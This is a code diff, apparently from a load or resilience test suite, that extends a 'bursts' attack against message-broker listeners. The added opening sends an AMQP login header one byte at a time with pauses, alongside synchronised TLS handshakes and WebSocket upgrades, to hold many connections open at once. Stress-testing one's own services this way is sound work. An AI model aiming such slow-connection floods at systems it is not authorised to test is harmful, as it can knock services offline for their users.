@@ -139,10 +139,19 @@ export const bursts: Attack = async (target) => {
     socket.write(request.subarray(0, -1))
     return request.subarray(-1)
   }
+  const loginInDrops = async (socket: Socket): Promise<Buffer> => {
+    const login = Buffer.concat(amqp091.login)
+    for (let i = 0; i < PROTOCOL_HEADER.length - 1; i++) {
+      socket.write(login.subarray(i, i + 1))
+      await pause(200)
+    }
+    return login.subarray(PROTOCOL_HEADER.length - 1)
+  }
   const openings: readonly [ListenerName, (socket: Socket) => Buffer | Promise<Buffer>][] = [
     ['amqp/ssl', allButLastByte(await clientHello())],
     ['amqp/ssl', (socket) => lastFlight(socket, 'TLSv1.2')],
     ['http/web-stomp', allButLastByte(Buffer.from(upgradeRequest()))],
+    ['amqp', loginInDrops],
   ]
   for (const [listener, begin] of openings) {
     const begun = await paced(count, 1000, async () => {
@@ -161,5 +170,5 @@ export const bursts: Attack = async (target) => {
     )
     for (const { socket } of begun) socket.destroy()
   }
-  return `${count} TLS handshakes that begin at one moment, as many that end at one, and as many WebSocket upgrades`
+  return `${count} at one moment of each: first and last steps of TLS, WebSocket upgrades, and logins`
 }
